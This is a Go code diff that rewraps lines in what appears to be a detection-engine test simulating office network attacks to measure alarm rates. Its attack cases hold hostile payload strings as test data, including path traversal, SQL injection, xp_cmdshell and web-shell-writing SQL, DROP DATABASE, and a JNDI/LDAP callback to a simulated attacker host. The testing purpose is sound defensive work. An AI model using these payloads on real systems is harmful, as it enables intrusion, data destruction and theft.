@@ -55,7 +55,8 @@ func (o *office) attack(name string, n int) {
 	case "weak-password":
 		var e event.Event
 		password.Mark(&e, []byte(user),
-			[]byte(pick("123456", "Admin@123", "1qaz2wsx", user, "P@ssw0rd", "88888888", "abcd1234", "woaini1314", "Gdzw@2026", "Summer2026")))
+			[]byte(pick("123456", "Admin@123", "1qaz2wsx", user, "P@ssw0rd", "88888888", "abcd1234", "woaini1314",
+				"Gdzw@2026", "Summer2026")))
 		o.add("ftp", foe, portal, 21, event.Tags, e.Text(event.Tags), event.EventOutcome, "success")
 	case "illegal-outbound":
 		o.flow(me, foe, []int{3389, 5938, 1080, 1194, 445, 5900, 9001, 21116, 7000, 443}[n], 90_000)
@@ -70,12 +71,17 @@ func (o *office) attack(name string, n int) {
 	case "web-scan":
 		o.every(slow/20, 200, func(int) { o.http(foe, "GET", "/"+o.text(letters, 6), "", 404) })
 	case "smb-worm":
-		o.every(slow*2, 8, func(i int) { o.add("smb", me, desk(20+i), 445, event.SMBCommand, "SMB1_COMMAND_TREE_CONNECT_ANDX") })
+		o.every(slow*2, 8, func(i int) {
+			o.add("smb", me, desk(20+i), 445, event.SMBCommand, "SMB1_COMMAND_TREE_CONNECT_ANDX")
+		})
 	case "spreading":
 		o.every(slow/4, 100, func(i int) { o.flow(me, desk(20+i), 445, 60) })
 	case "exploit-answered":
 		o.http(foe, "GET",
-			"/get.jsp", pick("?f=../../etc/passwd", "?id=1+UNION+SELECT+2", "?f=../WEB-INF/web.xml", "?s=app/invokefunction", "?id=1+or+1=1"), 200)
+			"/get.jsp",
+			pick("?f=../../etc/passwd", "?id=1+UNION+SELECT+2", "?f=../WEB-INF/web.xml", "?s=app/invokefunction",
+				"?id=1+or+1=1"),
+			200)
 	case "exploit-called-back":
 		o.add("http", foe, me, 80, event.UserAgentOriginal, "${jndi:ldap://"+foe+"/a}")
 		o.wait(1)
@@ -91,7 +97,8 @@ func (o *office) attack(name string, n int) {
 			o.wait(300 * (1 - o.Float64()*float64(n)/10))
 		}
 	case "database-sensitive":
-		operation, rest, _ := strings.Cut(pick("DROP DATABASE permits", "SELECT 1 INTO OUTFILE '/www/a.php'", "EXEC xp_cmdshell 'id'", "DELETE FROM permits",
+		operation, rest, _ := strings.Cut(pick("DROP DATABASE permits", "SELECT 1 INTO OUTFILE '/www/a.php'",
+			"EXEC xp_cmdshell 'id'", "DELETE FROM permits",
 			"CREATE FUNCTION run RETURNS INT SONAME 'a.so'"), " ")
 		o.sql(me, operation, rest, 20_000)
 	case "database-bulk-read":
@@ -103,7 +110,9 @@ func (o *office) attack(name string, n int) {
 		order := o.Perm(len(family))
 		o.every(5, min(40, len(family)), func(i int) { o.unknown(me, family[order[i]]) })
 	case "dns-tunnel":
-		o.every(slow/2, 300, func(int) { o.resolve(me, o.text(pick(hex, letters+"234567"), 60-5*n)+".t.example.org", "127.0.0.1") })
+		o.every(slow/2, 300, func(int) {
+			o.resolve(me, o.text(pick(hex, letters+"234567"), 60-5*n)+".t.example.org", "127.0.0.1")
+		})
 	case "dns-fast-flux":
 		o.every(300, 30-3*n, func(int) { o.resolve(me, user+".example.org", o.anywhere(), o.anywhere(), o.anywhere()) })
 	case "dns-forged-answer":
@@ -113,9 +122,11 @@ func (o *office) attack(name string, n int) {
 	case "dns-flaw":
 		o.every(slow*2, 10, func(int) { o.add("dns", foe, resolver, 53, event.TXAnomalies, "malformed_data") })
 	case "dns-exploit-answer":
-		o.add("dns", me, foe, 53, event.DNSType, "answer", event.TXAnomalies, pick("oversized_signature", "name_over_255", "invalid_pointer", "record_overrun"))
+		o.add("dns", me, foe, 53, event.DNSType, "answer", event.TXAnomalies,
+			pick("oversized_signature", "name_over_255", "invalid_pointer", "record_overrun"))
 	case "dns-exploit-query":
-		o.add("dns", foe, resolver, 53, event.DNSType, "query", event.TXAnomalies, pick("tkey_missing", "name_over_255", "record_overrun"))
+		o.add("dns", foe, resolver, 53, event.DNSType, "query", event.TXAnomalies,
+			pick("tkey_missing", "name_over_255", "record_overrun"))
 	case "dns-zone-transfer":
 		o.add("dns", foe, resolver, 53, event.DNSQuestionType, "AXFR", event.DNSResponseCode, "NOERROR")
 	}
@@ -128,7 +139,8 @@ func counter(list []*scenario.Scenario, m *scenario.Memory) (engine.EventEvaluat
 	return d.NewJudge(func(a *alert.Alert) { raised[a.Rule]++ }), raised
 }
 
-// rate is alarms a day for a thousand hosts. Where there were none it is the limit below which the truth lies with 95 % confidence.
+// rate is alarms a day for a thousand hosts. Where there were none it is the limit below which the truth lies with 95 %
+// confidence.
 func rate(alarms int, hostDays float64) string {
 	if alarms == 0 {
 		return fmt.Sprintf("< %.0f", 3000/hostDays)
@@ -141,9 +153,15 @@ func TestMadeDay(t *testing.T) {
 	if testing.Short() {
 		hosts = 300
 	}
-	shipped, plain := must(behavior.Load(nil, rule.Options{})), must(behavior.Load([]string{"testdata"}, rule.Options{}))
+	shipped, plain := must(behavior.Load(nil, rule.Options{})),
+		must(behavior.Load([]string{"testdata"}, rule.Options{}))
 	all, memory := append(plain, shipped...), &scenario.Memory{}
-	o := &office{Rand: rand.New(rand.NewPCG(1, 1)), corpus: c, names: c.Test.All(), midnight: time.Date(2026, 3, 1, 16, 0, 0, 0, time.UTC)}
+	o := &office{
+		Rand:     rand.New(rand.NewPCG(1, 1)),
+		corpus:   c,
+		names:    c.Test.All(),
+		midnight: time.Date(2026, 3, 1, 16, 0, 0, 0, time.UTC),
+	}
 	judge, vain := counter(all, memory)
 	events := 0
 	for day := range learnDays + 1 {
